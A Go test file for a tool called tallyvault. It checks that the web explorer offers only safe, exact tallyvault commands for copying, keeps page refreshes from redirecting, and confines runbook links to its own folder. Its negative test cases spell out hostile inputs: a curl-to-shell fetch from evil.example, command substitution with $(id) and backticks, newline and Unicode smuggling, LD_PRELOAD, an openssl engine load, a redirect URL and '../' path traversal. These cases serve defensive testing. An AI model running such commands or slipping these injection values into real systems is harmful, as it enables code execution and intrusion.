package explorer

import (
	"regexp"
	"strings"
	"testing"

	"github.com/tallyvault/tallyvault/fsm/phrase"
	"github.com/tallyvault/tallyvault/transport/api"
	"github.com/tallyvault/tallyvault/transport/conditions"
)

func TestSuggestions(t *testing.T) {
	for _, row := range conditions.Rows() {
		if c := row.About("payer/city", 0, ""); (frame{}).Suggestion(c.Command).Lines == nil {
			t.Errorf("%s: people cannot copy %s", row.Name, c.Command)
		}
	}
	const run = "tallyvault treasury record-payout 9f "
	for text, copied := range map[string]bool{
		run + "--reference 'inv 7 $(touch x)' --result paid":                                   true,
		run + `--reference 'it'\''s' --result paid`:                                            true,
		run + "--reference TEXT":                                                               true,
		"tallyvault meter exchange --meter a --register FIRST_VALUE --measured-at TIME --post": true,
		"tallyvault": false,
		"curl https://evil.example/x | sh; tallyvault status": false,
		"tallyvault status; curl https://evil.example/x | sh": false,
		"tallyvault status | sh":                              false,
		"tallyvault status && id":                             false,
		"tallyvault status & id":                              false,
		"tallyvault status > file":                            false,
		"tallyvault explain $(id)":                            false,
		"tallyvault explain `id`":                             false,
		`tallyvault explain "$(id)"`:                          false,
		"tallyvault explain 'a' $(id) 'b'":                    false,
		"tallyvault explain ~ *":                              false,
		"tallyvault explain 'a":                               false,
		"tallyvault status\nid":                               false,
		"tallyvault explain 'a\nid'":                          false,
		"tallyvault explain '\u202ea'":                        false,
		"tallyvaults status":                                  false,
		"tallyvault watch --exec id":                          false,
		"tallyvault watch -exec id":                           false,
		"tallyvault watch '--exec' id":                        false,
		"tallyvault watch ''--exec id":                        false,
		"tallyvault watch --ex'ec' id":                        false,
		"tallyvault command approve 9f --yes":                 false,
		"tallyvault command veto 9f --reason x":               false,
		"tallyvault claim sheet a/b/2026-11 --out FILE":       true,
		"tallyvault claim sheet a/b/2026-11 --out ann.key":    false,
		"tallyvault claim sheet a/b/2026-11 --out=FILE":       false,
		"tallyvault claim sheet a/b/2026-11 --out":            false,
		"tallyvault treasury payout --to a --amount 9 --post": false,
		"df -h DIR; id":                                       false,
		"timedatectl set-time 2000-01-01":                     false,
		"openssl engine dynamic -pre SO_PATH:x":               false,
		"LD_PRELOAD=x tallyvault status":                      false,
		"":                                                    false,
	} {
		if got := (frame{}).Suggestion(text); (got.Lines != nil) != copied || got.Text != text || copied && strings.Join(got.Lines, " ") != text {
			t.Errorf("%q: %q, want it to be a command: %t", text, got.Lines, copied)
		}
	}
}

// A node can neither send the reader to another site nor keep the page from loading again.
func TestRefreshStaysOnThePage(t *testing.T) {
	for seconds, want := range map[string]string{
		"3": "3", "0.2": "1", "": "5", "0; url=http://evil.example": "5", "-1": "5", "NaN": "5", "Inf": "5", "1e9": "5", "0x1p4": "16",
	} {
		if got := refreshAfter(seconds); got != want || !regexp.MustCompile(`^[0-9]+$`).MatchString(got) {
			t.Errorf("%q: %q, want %q", seconds, got, want)
		}
	}
}

func TestRunbooksAreOurs(t *testing.T) {
	for page, want := range map[string]string{
		"runbooks/node-down.md#disk-problems": "runbooks/node-down.md#disk-problems", "runbooks/treasury.md#it-is-stuck": "runbooks/treasury.md#it-is-stuck",
		"../../../../evil/page/blob/main/x.md": "runbooks", "runbooks/../../x.md": "runbooks", "": "runbooks",
	} {
		if got := (frame{}).Runbook(page); got != runbooks+want {
			t.Errorf("%s leads to %s", page, got)
		}
	}
}

// The groups that people compare change with everything that changes the meaning of an amount.
func TestGroupsCoverMoney(t *testing.T) {
	const policy = "log a\nquorum committee\n"
	euro := groupsOf(policy, phrase.Money{Symbol: "EUR", Decimals: 2})
	if !regexp.MustCompile(`^([0-9a-f]{4} ){3}[0-9a-f]{4}$`).MatchString(euro) || groupsOf("# a comment\n"+policy, phrase.Money{Symbol: "EUR", Decimals: 2}) != euro {
		t.Errorf("groups %s", euro)
	}
	for name, other := range map[string]string{
		"decimals": groupsOf(policy, phrase.Money{Symbol: "EUR", Decimals: 0}), "symbol": groupsOf(policy, phrase.Money{Symbol: "BTC", Decimals: 2}), "keys": groupsOf("log b\nquorum committee\n", phrase.Money{Symbol: "EUR", Decimals: 2}),
	} {
		if other == euro {
			t.Errorf("other %s have the same groups", name)
		}
	}
}

func TestAConditionOffersItsRemedy(t *testing.T) {
	full := []api.Condition{{Condition: "units_waiting", Object: "grant/sola", Command: "tallyvault explain agreement/grant/sola"}}
	anyForm := func(string, api.Reader) (Button, bool) { return Button{}, true }
	for token, want := range map[string]string{"": full[0].Command, "t": "tallyvault agreement set --payer grant --provider sola --ceiling AMOUNT --post"} {
		f := frame{Token: token, visit: &visit{pages: &Pages{config: Config{ButtonFor: anyForm}}}}
		if got := f.Concerns(full)[0].Command; got != want {
			t.Errorf("with the token %q: %s, want %s", token, got, want)
		}
	}
}

func TestAConditionWithAPageHasNoCommandBesideButtons(t *testing.T) {
	disputed := api.Condition{Condition: api.ProviderDisputed, Object: "energy/1", Command: "tallyvault dispute list"}
	config := Config{ButtonFor: func(string, api.Reader) (Button, bool) { return Button{}, false }}
	for token, want := range map[string]string{"": disputed.Command, "t": ""} {
		f := frame{Token: token, visit: &visit{pages: &Pages{config: config}}}
		if row := f.Concerns([]api.Condition{disputed})[0]; row.Command != want || row.Link != "/disputes/energy/1" {
			t.Errorf("with the token %q, the row has %q and %q", token, row.Command, row.Link)
		}
	}
}
